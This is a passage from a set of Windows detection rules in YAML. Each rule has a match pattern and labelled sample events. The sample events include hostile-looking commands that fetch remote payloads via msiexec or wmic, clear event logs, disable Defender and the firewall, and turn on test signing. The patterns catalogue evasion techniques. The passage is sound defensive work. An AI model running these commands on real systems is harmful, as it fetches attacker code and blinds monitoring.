      process.parent.executable like ("*\\devenv.exe", "*\\msiexec.exe", "*\\msbuild.exe", "*\\dotnet.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\msbuild.exe", "CommandLine":"msbuild C:\\Users\\Public\\a.xml"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\msbuild.exe", "CommandLine":"msbuild C:\\src\\app.sln"}
        alarms: []

  - id: win-installer-proxy
    version: 1
    title: Installer tool ran a remote package or a library
    description: >-
      msiexec, cmstp and odbcconf are signed, and run what a package, profile or response file tells them to. Check where that file came
      from.
    severity: medium
    attack: [T1218.007, T1218.003, T1218.008]
    where: >-
      event.action == process_started and ((process.executable like "*\\msiexec.exe" or labels.original_file_name like "msiexec.exe") and
      process.command_line like ("*http://*", "*https://*") and not process.command_line like ("*=http*", "*=\"http*") or
      (process.executable like "*\\msiexec.exe" or labels.original_file_name like "msiexec.exe") and process.command_line like ("* /y *",
      "* -y *", "* /z *", "* -z *") and not process.command_line like ("*\\Program Files*", "*\\Windows\\\\*") or (process.executable like
      "*\\cmstp.exe" or labels.original_file_name like "cmstp.exe") and process.command_line like ("*.inf*", "* /s*", "* -s*", "* /au*",
      "* -au*", "* /ni*", "* -ni*") or (process.executable like "*\\odbcconf.exe" or labels.original_file_name like "odbcconf.exe") and
      process.command_line like ("*regsvr*", "*.rsp*") or (process.executable like "*\\infdefaultinstall.exe" or labels.original_file_name
      like "infdefaultinstall.exe") and process.command_line like "*:\\Users\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\msiexec.exe", "CommandLine":"msiexec /q /i http://203.0.113.9/a.msi"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\msiexec.exe", "CommandLine":"msiexec /q /i C:\\Setup\\a.msi"}
        alarms: []

  - id: win-other-proxy
    version: 1
    title: Rarely used signed program ran other code
    description: >-
      The arguments make a program or script of Windows load a library, help file or command. Check what they name, and the parent
      process.
    severity: medium
    attack: [T1218, T1216]
    where: >-
      event.action == process_started and ((process.executable like "*\\hh.exe" or labels.original_file_name like "hh.exe") and
      process.command_line like ("*http*", "*:\\Users\\\\*") or (process.executable like "*\\msdt.exe" or labels.original_file_name like
      "msdt.exe") and process.command_line like ("*IT_BrowseForFile*", "*ms-msdt:*PCWDiagnostic*") or (process.executable like
      "*\\wuauclt.exe" or labels.original_file_name like "wuauclt.exe") and process.command_line like "*/UpdateDeploymentProvider*" and
      not process.command_line like ("*UpdateDeploymentProvider.dll*", "*wuaueng.dll*") or (process.executable like "*\\verclsid.exe" or
      labels.original_file_name like "verclsid.exe") and process.parent.executable like ("*\\cmd.exe", "*\\powershell.exe",
      "*\\winword.exe", "*\\excel.exe") or (process.executable like "*\\register-cimprovider.exe" or labels.original_file_name like
      "register-cimprovider.exe") and process.command_line like "*-path*" or (process.executable like "*\\rasautou.exe" or
      labels.original_file_name like "rasautou.exe") and process.command_line like "* -d * -p *" or (process.executable like
      "*\\diskshadow.exe" or labels.original_file_name like "diskshadow.exe") and process.command_line like ("* /s *:\\Users\\\\*",
      "* -s *:\\Users\\\\*") or (process.executable like ("*\\ttdinject.exe", "*\\tttracer.exe") or labels.original_file_name like
      ("ttdinject.exe", "tttracer.exe")) or process.command_line like ("*winrm*-format:pretty*", "*manage-bde.wsf*comspec*",
      "*comspec*manage-bde.wsf*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\hh.exe", "CommandLine":"hh http://203.0.113.9/a.chm"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\hh.exe", "CommandLine":"hh C:\\Programs\\App\\help.chm"}
        alarms: []

  - id: win-xsl-script
    version: 1
    title: Script run from an XSL style sheet
    description: >-
      wmic and msxsl run the scripts that a style sheet contains. Examine the style sheet, and the processes that followed.
    severity: high
    attack: [T1220, T1047]
    where: >-
      event.action == process_started and ((process.executable like "*\\wmic.exe" or labels.original_file_name like "wmic.exe") and
      process.command_line like ("*format:*http*", "*format:*\\\\\\\\*", "*format:*.xsl*") and not process.command_line like
      "*\\wbem\\\\*.xsl*" or (process.executable like "*\\msxsl.exe" or labels.original_file_name like "msxsl.exe"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wmic.exe", "CommandLine":"wmic os get /format:\"http://203.0.113.9/a.xsl\""}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wmic.exe", "CommandLine":"wmic os get /format:list"}
        alarms: []

  - id: win-file-decoded
    version: 1
    title: File encoded or decoded with certutil
    description: >-
      Intruders move programs and stolen data as text, and convert them with this built-in tool. Examine both files.
    severity: medium
    attack: [T1140, T1027]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\certutil.exe" or
      labels.original_file_name like "certutil.exe") and process.command_line like ("* /decode*", "* -decode*", "* /encode*",
      "* -encode*") or process.command_line like ("*certutil /decode*", "*certutil -decode*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\certutil.exe", "CommandLine":"certutil -decode a.txt a.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\certutil.exe", "CommandLine":"certutil -hashfile a.exe"}
        alarms: []

  - id: win-system-name-elsewhere
    version: 1
    title: Program with the name of a system process in another folder
    description: >-
      Malware borrows names such as svchost.exe to blend into the list of processes. Isolate the computer, and examine the file.
    severity: high
    attack: [T1036.005]
    where: >-
      event.action == process_started and process.executable like ("*\\svchost.exe", "*\\lsass.exe", "*\\services.exe", "*\\csrss.exe",
      "*\\smss.exe", "*\\wininit.exe", "*\\winlogon.exe", "*\\spoolsv.exe", "*\\taskhostw.exe", "*\\taskhost.exe", "*\\dllhost.exe",
      "*\\conhost.exe", "*\\rundll32.exe", "*\\lsm.exe", "*\\dwm.exe", "*\\explorer.exe") and process.executable like "?:\\\\*" and not
      process.executable like ("?:\\Windows\\System32\\\\*", "?:\\Windows\\SysWOW64\\\\*", "?:\\WINNT\\System32\\\\*",
      "?:\\WINNT\\SysWOW64\\\\*", "?:\\Windows\\WinSxS\\\\*", "?:\\Windows\\explorer.exe", "?:\\$WINDOWS.~BT\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\ProgramData\\svchost.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\svchost.exe"}
        alarms: []

  - id: win-renamed-system-tool
    version: 1
    title: Windows tool run under another name
    description: >-
      The file is a copy of a shell or system tool, renamed to evade rules and allow lists. Read its command line, and find out who copied
      it.
    severity: high
    attack: [T1036.003]
    where: >-
      event.action == process_started and (labels.original_file_name like ("cmd.exe", "powershell.exe", "wscript.exe", "cscript.exe",
      "mshta.exe", "rundll32.exe", "regsvr32.exe", "certutil.exe", "bitsadmin.exe", "wmic.exe", "reg.exe", "net.exe", "schtasks.exe",
      "msbuild.exe", "installutil.exe") and not process.executable like ("*\\cmd.exe", "*\\powershell.exe", "*\\wscript.exe",
      "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe", "*\\certutil.exe", "*\\bitsadmin.exe", "*\\wmic.exe",
      "*\\reg.exe", "*\\net.exe", "*\\schtasks.exe", "*\\msbuild.exe", "*\\installutil.exe", "*\\powershell_ise.exe") or
      labels.original_file_name like ("procdump*", "psexec.c") and not process.executable like ("*\\procdump*.exe", "*\\psexec*.exe"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":1, "Channel":"Microsoft-Windows-Sysmon/Operational", "User":"ann",
            "Image":"C:\\Temp\\a.exe", "CommandLine":"C:\\Temp\\a.exe /c dir", "OriginalFileName":"Cmd.Exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":1, "Channel":"Microsoft-Windows-Sysmon/Operational", "User":"ann",
            "Image":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c dir", "OriginalFileName":"Cmd.Exe"}
        alarms: []

  - id: win-disguised-program
    version: 1
    title: Program disguised as a document
    description: >-
      The file name ends like a document or picture, but it was run as a program. Isolate the computer, and find the message or download
      that brought it.
    severity: high
    attack: [T1036.007, T1036.008, T1204.002]
    where: >-
      event.action == process_started and process.executable like ("*.pdf.exe", "*.pdf.scr", "*.pdf.com", "*.doc.exe", "*.doc.scr",
      "*.doc.com", "*.docx.exe", "*.docx.scr", "*.docx.com", "*.xls.exe", "*.xls.scr", "*.xls.com", "*.xlsx.exe", "*.xlsx.scr",
      "*.xlsx.com", "*.ppt.exe", "*.ppt.scr", "*.ppt.com", "*.pptx.exe", "*.pptx.scr", "*.pptx.com", "*.txt.exe", "*.txt.scr",
      "*.txt.com", "*.rtf.exe", "*.rtf.scr", "*.rtf.com", "*.jpg.exe", "*.jpg.scr", "*.jpg.com", "*.png.exe", "*.png.scr", "*.png.com",
      "*.zip.exe", "*.zip.scr", "*.zip.com", "*   .exe", "*.pdf", "*.txt", "*.jpg", "*.png", "*.gif", "*.pif")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Users\\ann\\invoice.pdf.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Programs\\pdf.exe"}
        alarms: []

  - id: win-system-process-wrong-parent
    version: 1
    title: System process started by the wrong parent
    description: >-
      Windows always starts this process from the same parent, so this one is a decoy or holds injected code. Examine the parent.
    severity: medium
    attack: [T1036, T1055, T1134.004]
    where: >-
      event.action == process_started and process.parent.executable like "*.exe" and (process.executable like "*\\svchost.exe" and not
      process.parent.executable like ("*\\services.exe", "*\\msmpeng.exe", "*\\mrt.exe", "*\\svchost.exe", "*\\rpcnet.exe", "*\\ngen.exe",
      "*\\tiworker.exe") or process.executable like ("*\\lsass.exe", "*\\services.exe") and not process.parent.executable like
      "*\\wininit.exe" or process.executable like ("*\\csrss.exe", "*\\wininit.exe", "*\\winlogon.exe") and not process.parent.executable
      like ("*\\smss.exe", "*\\svchost.exe"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\svchost.exe", "ParentProcessName":"C:\\Windows\\System32\\powershell.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\svchost.exe", "ParentProcessName":"C:\\Windows\\System32\\services.exe"}
        alarms: []

  - id: win-code-injected-by-command
    version: 1
    title: Library injected into a running process
    description: >-
      The command puts code into another process, where it acts under that name and with those rights. Examine the library and the target.
    severity: high
    attack: [T1055.001, T1218.013]
    where: >-
      event.action == process_started and process.command_line like ("*/INJECTRUNNING*", "*mavinject* /hmodule*") and not
      process.parent.executable like "*\\appvclient.exe"
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\mavinject.exe", "CommandLine":"mavinject 812 /INJECTRUNNING C:\\a.dll"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\mavinject.exe", "CommandLine":"mavinject /?"}
        alarms: []

  - id: win-file-hidden
    version: 1
    title: File hidden by attributes or in an alternate data stream
    description: >-
      Hidden system files and data streams do not appear in Explorer or in a plain listing. Examine the file with dir /a /r.
    severity: low
    attack: [T1564.001, T1564.004]
    where: >-
      event.action == process_started and ((process.executable like "*\\attrib.exe" or labels.original_file_name like "attrib.exe") and
      process.command_line like "*+h*" and not process.command_line like "*desktop.ini*" and not process.parent.executable like
      "*:\\Program Files*" or process.command_line like ("*.txt:*.exe*", "*.txt:*.dll*", "*.txt:*.vbs*", "*.txt:*.js*", "*.txt:*.ps1*",
      "*.txt:*.bat*", "*.txt:*.hta*", "*.log:*.exe*", "*.log:*.dll*", "*.log:*.vbs*", "*.log:*.js*", "*.log:*.ps1*", "*.log:*.bat*",
      "*.log:*.hta*", "*.jpg:*.exe*", "*.jpg:*.dll*", "*.jpg:*.vbs*", "*.jpg:*.js*", "*.jpg:*.ps1*", "*.jpg:*.bat*", "*.jpg:*.hta*",
      "*.png:*.exe*", "*.png:*.dll*", "*.png:*.vbs*", "*.png:*.js*", "*.png:*.ps1*", "*.png:*.bat*", "*.png:*.hta*", "*.docx:*.exe*",
      "*.docx:*.dll*", "*.docx:*.vbs*", "*.docx:*.js*", "*.docx:*.ps1*", "*.docx:*.bat*", "*.docx:*.hta*", "*.ini:*.exe*", "*.ini:*.dll*",
      "*.ini:*.vbs*", "*.ini:*.js*", "*.ini:*.ps1*", "*.ini:*.bat*", "*.ini:*.hta*") and not process.command_line like ("*.txt:\\\\*",
      "*.txt: *", "*.log:\\\\*", "*.log: *", "*.jpg:\\\\*", "*.jpg: *", "*.png:\\\\*", "*.png: *", "*.docx:\\\\*", "*.docx: *",
      "*.ini:\\\\*", "*.ini: *"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\attrib.exe", "CommandLine":"attrib +h +s C:\\a.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\attrib.exe", "CommandLine":"attrib -r C:\\a.txt"}
        alarms: []

  - id: win-command-obfuscated
    version: 1
    title: Obfuscated command line
    description: >-
      Carets, substrings of variables or empty quotes break up the words of a command so that rules miss it. Work out what ran from the
      child processes.
    severity: medium
    attack: [T1027.010, T1059.003]
    where: >-
      event.action == process_started and (process.executable like "*\\cmd.exe" or labels.original_file_name like "cmd.exe") and
      (process.command_line matches "(?i)([a-z]\\^[a-z]+\\^[a-z]+\\^|[a-z]\"\"[a-z]+\"\"[a-z])" or process.command_line like
      "*:~*%%*:~*%%*:~*%%*:~*") and not process.command_line like ("*%date:~*", "*%time:~*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c h^o^s^t^name"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c echo a ^& b"}
        alarms: []

  - id: win-traces-erased
    version: 1
    title: File traces erased
    description: >-
      The command wipes files, the change journal or the record of programs that ran, which hinders an investigation. Preserve the disk,
      and review what the account did before.
    severity: medium
    attack: [T1070.004, T1070]
    where: >-
      event.action == process_started and (process.command_line like ("*usn deletejournal*", "*file setZeroData*",
      "*del *\\Prefetch\\\\*", "*Remove-Item*\\Prefetch\\\\*", "*ping * -n *&*del *.exe*") or (process.executable like "*\\cipher.exe" or
      labels.original_file_name like "cipher.exe") and process.command_line like ("* /w*", "* -w*") or (process.executable like
      ("*\\sdelete.exe", "*\\sdelete64.exe") or labels.original_file_name like ("sdelete.exe", "sdelete64.exe")) or (process.executable
      like "*\\reg.exe" or labels.original_file_name like "reg.exe") and process.command_line like ("* delete *RunMRU*",
      "* delete *Terminal Server Client*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\fsutil.exe", "CommandLine":"fsutil usn deletejournal /d C:"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\fsutil.exe", "CommandLine":"fsutil usn queryjournal C:"}
        alarms: []

  # Defense impairment

  - id: win-log-cleared-by-command
    version: 1
    title: Event log cleared from the command line
    description: >-
      Clearing a log hides what happened before. Read the events that were already forwarded, and ask the owner of the account.
    severity: high
    attack: [T1685.005]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\wevtutil.exe" or
      labels.original_file_name like "wevtutil.exe") and process.command_line like ("* cl *", "* clear-log *") or process.command_line
      like ("*wevtutil cl *", "*wevtutil.exe cl *", "*Clear-EventLog *", "*Remove-EventLog *", "*(Clear-EventLog)*",
      "*nteventlog*cleareventlog*", "*.ClearLog(*", "*del *\\winevt\\Logs*", "*Remove-Item*\\winevt\\Logs*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wevtutil.exe", "CommandLine":"wevtutil cl Security"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Clear-EventLog -LogName System"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\wevtutil.exe", "CommandLine":"wevtutil qe Security"}
        alarms: []

  - id: win-logging-disabled
    version: 1
    title: Auditing or logging turned off from the command line
    description: >-
      The audit policy, an event channel, a trace session or the logging of PowerShell or IIS was disabled. Restore it, and treat the time
      since then as unobserved.
    severity: high
    attack: [T1685.001]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like "*auditpol*" and process.command_line
      like ("*/clear*", "*-clear*", "*/remove*", "*-remove*", "*:disable*", "*/restore*", "*-restore*") or (process.executable like
      "*\\wevtutil.exe" or labels.original_file_name like "wevtutil.exe") and process.command_line like ("* sl *", "* set-log *") and
      process.command_line like ("*e:false*", "*enabled:false*") or (process.executable like "*\\logman.exe" or labels.original_file_name
      like "logman.exe") and process.command_line like ("* stop *", "* delete *", "* update *") and process.command_line like
      ("*EventLog-*", "*Sysmon*", "*Defender*") or process.command_line like ("*Remove-EtwTraceProvider -*", "*dontLog:true*") or
      ((process.executable like "*\\reg.exe" or labels.original_file_name like "reg.exe") and process.command_line like ("* add *",
      "* import *") or process.command_line like ("*reg add *", "*reg.exe add *", "*Set-ItemProperty*", "*New-ItemProperty*",
      "*.SetValue(*")) and process.command_line like ("*\\Control\\MiniNt*", "*EnableScriptBlockLogging* 0*", "*EnableModuleLogging* 0*",
      "*EnableTranscripting* 0*", "*ETWEnabled* 0*", "*ProcessCreationIncludeCmdLine_Enabled* 0*", "*\\Services\\EventLog*Start*",
      "*\\WMI\\Autologger\\\\*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\auditpol.exe", "CommandLine":"auditpol /set /category:* /success:disable"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\auditpol.exe", "CommandLine":"auditpol /set /category:* /success:enable"}
        alarms: []

  - id: win-defender-weakened-by-command
    version: 1
    title: Microsoft Defender weakened from the command line
    description: >-
      The command turns off a protection of Defender or removes its signatures. Turn it on again, and review the processes that started
      afterward.
    severity: high
    attack: [T1685]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like "*-MpPreference*" and
      process.command_line like ("* -Disable* $true*", "* -Disable* 1*", "* -Disable* true*", "*name=\"Disable*value=\"True*",
      "* -MAPSReporting 0*", "* -MAPSReporting Disabled*", "*DefaultAction 6*", "*DefaultAction Allow*",
      "* -EnableControlledFolderAccess Disabled*") or process.command_line like ("*MpCmdRun*-RemoveDefinitions*",
      "*Uninstall-WindowsFeature*Windows-Defender*", "*/Disable-Feature*Windows-Defender*") or ((process.executable like "*\\reg.exe" or
      labels.original_file_name like "reg.exe") and process.command_line like ("* add *", "* import *") or process.command_line like
      ("*reg add *", "*reg.exe add *", "*Set-ItemProperty*", "*New-ItemProperty*", "*.SetValue(*")) and process.command_line like
      ("*Windows Defender*Disable*", "*Windows Defender*TamperProtection*", "*\\AMSI\\Providers*", "*AmsiEnable*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\powershell.exe",
            "CommandLine":"powershell Set-MpPreference -DisableRealtimeMonitoring $true"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4103, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "Payload":"ParameterBinding(Set-MpPreference): name=\"DisableIOAVProtection\"; value=\"True\""}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\powershell.exe",
            "CommandLine":"powershell Set-MpPreference -DisableRealtimeMonitoring $false"}
        alarms: []

  - id: win-defender-exclusion-by-command
    version: 1
    title: Microsoft Defender exclusion added from the command line
    description: >-
      Defender no longer scans the path, extension or process. Confirm the exclusion, and inspect what it covers.
    severity: medium
    attack: [T1685, T1564.012]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*Add-MpPreference* -Exclusion*",
      "*Set-MpPreference* -Exclusion*", "*Add-MpPreference): name=\"Exclusion*", "*Set-MpPreference): name=\"Exclusion*",
      "*MSFT_MpPreference call *Exclusion*") or ((process.executable like "*\\reg.exe" or labels.original_file_name like "reg.exe") and
      process.command_line like ("* add *", "* import *") or process.command_line like ("*reg add *", "*reg.exe add *",
      "*Set-ItemProperty*", "*New-ItemProperty*", "*.SetValue(*")) and process.command_line like "*Defender\\Exclusions*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"Add-MpPreference -ExclusionPath C:\\Temp"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4104, "Channel":"Microsoft-Windows-PowerShell/Operational",
            "ScriptBlockText":"(Get-MpPreference).ExclusionPath"}
        alarms: []

  - id: win-security-tool-stopped
    version: 1
    title: Security service stopped or removed
    description: >-
      An antivirus product, a sensor or the event log was stopped, unloaded or uninstalled. Start it again, and find out what happened in
      the gap.
    severity: high
    attack: [T1685, T1489]
    where: >-
      event.action in (process_started, script_run, command_called) and (((process.executable like ("*\\sc.exe", "*\\net.exe",
      "*\\net1.exe") or labels.original_file_name like ("sc.exe", "net.exe", "net1.exe")) and process.command_line like ("* stop *",
      "* delete *", "* config *disabled*") or (process.executable like "*\\taskkill.exe" or labels.original_file_name like "taskkill.exe")
      or process.command_line like ("*Stop-Service *", "*Stop-Process *", "*Set-Service *Disabled*", "*call uninstall*",
      "*fltmc* unload *")) and process.command_line like ("*WinDefend*", "*MsMpEng*", "*WdNisSvc*", "*WdFilter*", "* Sense", "*Sysmon*",
      "* eventlog*", "*mpssvc*", "*wscsvc*", "*Sophos*", "*Symantec*", "*McAfee*", "*CSFalcon*", "*SentinelAgent*", "*winlogbeat*",
      "*nxlog*", "*Wazuh*", "*SplunkForwarder*") or (process.executable like ("*\\sysmon.exe", "*\\sysmon64.exe") or
      labels.original_file_name like ("sysmon.exe", "sysmon64.exe")) and process.command_line like ("* /u*", "* -u*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\sc.exe", "CommandLine":"sc stop WinDefend"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\sc.exe", "CommandLine":"sc stop spooler"}
        alarms: []

  - id: win-firewall-disabled-by-command
    version: 1
    title: Windows Firewall turned off from the command line
    description: >-
      The computer now accepts any connection. Turn the firewall on again, and check what has connected since.
    severity: high
    attack: [T1686]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*firewall set *state off*",
      "*firewall set opmode*disable*", "*Set-NetFirewallProfile*-Enabled False*", "*Set-NetFirewallProfile*-Enabled 0*",
      "*Set-NetFirewallProfile*-Enabled $false*", "*Set-NetFirewallProfile): name=\"Enabled\"; value=\"False*",
      "*firewallpolicy allowinbound*") or ((process.executable like "*\\reg.exe" or labels.original_file_name like "reg.exe") and
      process.command_line like ("* add *", "* import *") or process.command_line like ("*reg add *", "*reg.exe add *",
      "*Set-ItemProperty*", "*New-ItemProperty*", "*.SetValue(*")) and process.command_line like "*EnableFirewall* 0*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\netsh.exe", "CommandLine":"netsh advfirewall set allprofiles state off"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\netsh.exe", "CommandLine":"netsh advfirewall set allprofiles state on"}
        alarms: []

  - id: win-firewall-opened-by-command
    version: 1
    title: Windows Firewall rule changed from the command line
    description: >-
      A port or program was allowed through the firewall, or a rule was deleted. Installers do this too, so check what the rule lets in.
    severity: low
    attack: [T1686]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*firewall add rule*",
      "*firewall set rule*", "*firewall delete rule*", "*firewall add allowedprogram*", "*firewall add portopening*",
      "*New-NetFirewallRule -*", "*(New-NetFirewallRule)*", "*Enable-NetFirewallRule -*", "*Disable-NetFirewallRule -*") and not
      process.parent.executable like ("*:\\Program Files*", "*\\msiexec.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\netsh.exe",
            "CommandLine":"netsh advfirewall firewall add rule name=a dir=in action=allow"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\netsh.exe", "CommandLine":"netsh advfirewall firewall show rule name=all"}
        alarms: []

  - id: win-boot-protection-disabled
    version: 1
    title: Driver signing turned off or safe mode forced
    description: >-
      After the next start, unsigned drivers load or security software stays off. Undo the setting before the computer restarts.
    severity: high
    attack: [T1553.006, T1688]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like "*bcdedit*" and process.command_line
      like ("*testsigning on*", "*testsigning yes*", "*nointegritychecks on*", "*nointegritychecks yes*", "*DISABLE_INTEGRITY_CHECKS*",
      "*safeboot minimal*", "*safeboot network*") or ((process.executable like "*\\reg.exe" or labels.original_file_name like "reg.exe")
      and process.command_line like ("* add *", "* import *") or process.command_line like ("*reg add *", "*reg.exe add *",
      "*Set-ItemProperty*", "*New-ItemProperty*", "*.SetValue(*")) and process.command_line like "*\\Control\\SafeBoot\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\bcdedit.exe", "CommandLine":"bcdedit /set testsigning on"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
